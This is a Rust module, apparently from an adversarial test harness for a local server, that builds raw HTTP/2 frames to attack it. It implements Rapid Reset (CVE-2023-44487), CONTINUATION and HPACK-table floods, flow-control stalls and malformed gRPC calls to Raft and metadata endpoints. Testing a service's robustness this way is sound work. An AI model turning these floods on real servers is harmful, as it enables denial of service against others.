//! Attacks with frames of HTTP/2 (RFC 9113). Start at [`Attacker::flood_http2`].

use std::time::Duration;

use rand::RngExt as _;
use tokio::io::AsyncWriteExt as _;

use super::attacker::{Attacker, Outcome, read, summary as summarize};
use super::targets::Port;

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
/// Frames that an attack sends at most.
const FRAMES_MAX: usize = 20_000;
/// How long an attack waits for the reaction of the server.
const REACTION_TIMEOUT: Duration = Duration::from_secs(2);

const DATA: u8 = 0;
const HEADERS: u8 = 1;
const PRIORITY: u8 = 2;
const RESET: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const GO_AWAY: u8 = 7;
const WINDOW_UPDATE: u8 = 8;
const CONTINUATION: u8 = 9;

const END_STREAM: u8 = 1;
const END_HEADERS: u8 = 4;

/// Encodes a frame.
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let mut frame = Vec::with_capacity(9 + payload.len());
    frame.extend_from_slice(&(payload.len() as u32).to_be_bytes()[1..]);
    frame.extend_from_slice(&[kind, flags]);
    frame.extend_from_slice(&stream.to_be_bytes());
    frame.extend_from_slice(payload);
    frame
}

/// Encodes a header field. With `index`, the server adds it to its table (RFC 7541, section 6.2).
fn field(name: &str, value: &str, index: bool) -> Vec<u8> {
    let mut field = vec![if index { 0x40 } else { 0 }];
    for text in [name, value] {
        let mut rest = text.len();
        match rest {
            0..=126 => field.push(rest as u8),
            _ => {
                field.push(127);
                rest -= 127;
                while rest > 127 {
                    field.push(rest as u8 | 0x80);
                    rest >>= 7;
                }
                field.push(rest as u8);
            }
        }
        field.extend_from_slice(text.as_bytes());
    }
    field
}

fn head(method: &str, path: &str, more: &[(&str, &str)]) -> Vec<u8> {
    let own = [(":method", method), (":scheme", "http"), (":authority", "127.0.0.1"), (":path", path)];
    let fields = own.iter().chain(more);
    fields.flat_map(|(name, value)| field(name, value, false)).collect()
}

/// What the server answered in HTTP/2. `None` for other protocols.
pub(super) fn summary(mut response: &[u8]) -> Option<String> {
    let mut last = None;
    while let Some(([l0, l1, l2, kind, ..], _)) = response.split_first_chunk::<9>() {
        let length = u32::from_be_bytes([0, *l0, *l1, *l2]) as usize;
        let payload = response.get(9..9 + length)?;
        last = match *kind {
            GO_AWAY => return Some(format!("go away {}", payload.get(7)?)),
            RESET => Some(format!("reset {}", payload.get(3)?)),
            HEADERS => Some("headers".to_owned()),
            kind if kind <= CONTINUATION => last.or(Some("frames".to_owned())),
            _ => return None,
        };
        response = &response[9 + length..];
    }
    last
}

impl Attacker {
    /// Sends many frames that cost the server more than the client.
    pub(super) async fn flood_http2(&mut self) -> Outcome {
        let port = self.port();
        let mut bytes = [PREFACE, &frame(SETTINGS, 0, 0, &[])].concat();
        let count = self.size(FRAMES_MAX);
        match self.random.random_range(0..9) {
            0 => self.open_streams(&mut bytes, count),
            1 => reset_streams(&mut bytes, count),
            2 => self.continue_headers(&mut bytes, count),
            3 => (0..count).for_each(|_| bytes.extend(frame(PING, 0, 0, &[7; 8]))),
            4 => (0..count).for_each(|_| bytes.extend(frame(SETTINGS, 0, 0, &[0, 1, 0, 0, 16, 0]))),
            5 => repeat_table_entry(&mut bytes, count),
            6 => (0..count).for_each(|_| bytes.extend(frame(DATA, 0, 1, &[]))),
            7 => (0..count as u32).for_each(|id| bytes.extend(frame(PRIORITY, 0, id, &[0, 0, 0, 3, 9]))),
            _ => self.random_frames(&mut bytes, count),
        }
        self.play(port, &bytes).await
    }

    /// Sends the bytes and does not read before the end.
    async fn play(&mut self, port: Port, bytes: &[u8]) -> Outcome {
        let mut connection = self.connect(port).await?;
        let sending = connection.stream.write_all(bytes);
        // The server may stop reading.
        let sent = tokio::time::timeout(self.patience, sending).await;
        let response = read(&mut connection.stream, REACTION_TIMEOUT).await;
        Ok(match sent {
            Err(_) => "stopped reading".to_owned(),
            Ok(_) => summarize(&response),
        })
    }

    /// Many requests on one connection whose bodies never end.
    fn open_streams(&mut self, bytes: &mut Vec<u8>, count: usize) {
        let token = format!("Bearer {}", self.targets.tokens.caller);
        let more = [("content-type", "application/json"), ("authorization", &token)];
        let head = head("POST", "/DrillOrders/process", &more);
        for number in 0..count as u32 {
            let stream = 2 * number + 1;
            bytes.extend(frame(HEADERS, END_HEADERS, stream, &head));
            bytes.extend(frame(DATA, 0, stream, &[b'['; 100]));
        }
    }

    /// A request whose headers never end.
    fn continue_headers(&mut self, bytes: &mut Vec<u8>, count: usize) {
        bytes.extend(frame(HEADERS, 0, 1, &head("GET", "/", &[])));
        let length = self.size(16 << 10);
        let value = "x".repeat(length.min(16_000));
        for number in 0..count.min((64 << 20) / value.len().max(1)) {
            let field = field(&format!("x-{number}"), &value, false);
            bytes.extend(frame(CONTINUATION, 0, 1, &field));
        }
    }

    fn random_frames(&mut self, bytes: &mut Vec<u8>, count: usize) {
        for _ in 0..count.min(1000) {
            let length = self.size(300);
            let payload = self.bytes(length);
            let kind = self.random.random_range(0..12);
            let flags = self.random.random();
            bytes.extend(frame(kind, flags, self.random.random_range(0..20), &payload));
        }
    }

    /// Asks for large responses and does not allow the server to send them.
    pub(super) async fn stall_http2(&mut self) -> Outcome {
        let window = self.choose(&[0u8, 1, 255]);
        let settings = frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, window]);
        let mut bytes = [PREFACE, &settings].concat();
        let token = format!("Bearer {}", self.targets.tokens.viewer);
        let path = self.choose(&["/openapi", "/metrics", "/api/v1/cluster/stats", "/ui/"]);
        let head = head("GET", path, &[("authorization", &token)]);
        for number in 0..self.size(200) as u32 {
            bytes.extend(frame(HEADERS, END_HEADERS | END_STREAM, 2 * number + 1, &head));
        }
        let port = self.choose(&[Port::Admin, Port::Node]);
        let mut connection = self.connect(port).await?;
        connection.stream.write_all(&bytes).await?;
        tokio::time::sleep(self.patience).await;
        let update = frame(WINDOW_UPDATE, 0, 1, &[0, 0, 0, 1]);
        connection.stream.write_all(&update).await?;
        Ok(summarize(&read(&mut connection.stream, REACTION_TIMEOUT).await))
    }

    /// Sends invalid records to the ingestion API, which is a gRPC service.
    pub(super) async fn ingest(&mut self) -> Outcome {
        // A start message with the producer "hostile", then a record.
        let mut messages = b"\x0a\x09\x0a\x07hostile\x1a\x0e\x08\x01\x22\x0bDrillOrders".to_vec();
        self.mutate(&mut messages);
        let mut body = vec![self.choose(&[0, 0, 1, 255])];
        let length = messages.len() as u32;
        let claimed = self.choose(&[length, length, 0, length + 1, 64 << 20, u32::MAX]);
        body.extend_from_slice(&claimed.to_be_bytes());
        body.append(&mut messages);
        self.call_grpc(Port::Ingress, "/dev.restate.ingress.ingestion.v1.IngestionSvc/Ingest", &body).await
    }

    /// Sends bytes that are no valid message to the services of the node port.
    pub(super) async fn call_node_services(&mut self) -> Outcome {
        let path = self.choose(&[
            "/abide.metadata.Raft/Append",
            "/abide.metadata.Raft/Vote",
            "/abide.metadata.Raft/Snapshot",
            "/abide.metadata.Metadata/Commit",
            "/abide.metadata.Metadata/Watch",
            "/abide.cluster.Cluster/Describe",
            "/abide.operations.Operations/Put",
            "/abide.observe.Observe/Query",
            "/abide.snapshots.Snapshots/Create",
        ]);
        let length = self.size(100 << 10);
        // No field has the number 0, so that the message is never valid.
        let message = [vec![0], self.bytes(length)].concat();
        let length = message.len() as u32;
        let claimed = self.choose(&[length, length, 1, u32::MAX]);
        let body = [vec![0], claimed.to_be_bytes().to_vec(), message].concat();
        self.call_grpc(Port::Node, path, &body).await
    }

    async fn call_grpc(&mut self, port: Port, path: &str, body: &[u8]) -> Outcome {
        let token = format!("Bearer {}", self.targets.tokens.caller);
        let encoding = self.choose(&["identity", "gzip", "x"]);
        let more = [
            ("content-type", "application/grpc"),
            ("te", "trailers"),
            ("grpc-encoding", encoding),
            ("authorization", &token),
        ];
        let mut bytes = [PREFACE, &frame(SETTINGS, 0, 0, &[])].concat();
        bytes.extend(frame(HEADERS, END_HEADERS, 1, &head("POST", path, &more)));
        for part in body.chunks(16_000) {
            bytes.extend(frame(DATA, 0, 1, part));
        }
        if self.random.random_bool(0.5) {
            bytes.extend(frame(DATA, END_STREAM, 1, &[]));
        }
        self.play(port, &bytes).await
    }
}

/// Requests that the client cancels at once (CVE-2023-44487).
fn reset_streams(bytes: &mut Vec<u8>, count: usize) {
    let head = head("GET", "/restate/health", &[]);
    for number in 0..count as u32 {
        let stream = 2 * number + 1;
        bytes.extend(frame(HEADERS, END_HEADERS | END_STREAM, stream, &head));
        bytes.extend(frame(RESET, 0, stream, &[0, 0, 0, 8]));
    }
}

/// A large entry in the table of the server, to which each byte of a request refers.
fn repeat_table_entry(bytes: &mut Vec<u8>, count: usize) {
    let mut fields = head("GET", "/", &[]);
    fields.extend(field("x-large", &"x".repeat(4000), true));
    fields.extend(std::iter::repeat_n(0x80 | 62, count.min(12_000)));
    bytes.extend(frame(HEADERS, END_HEADERS | END_STREAM, 1, &fields));
}
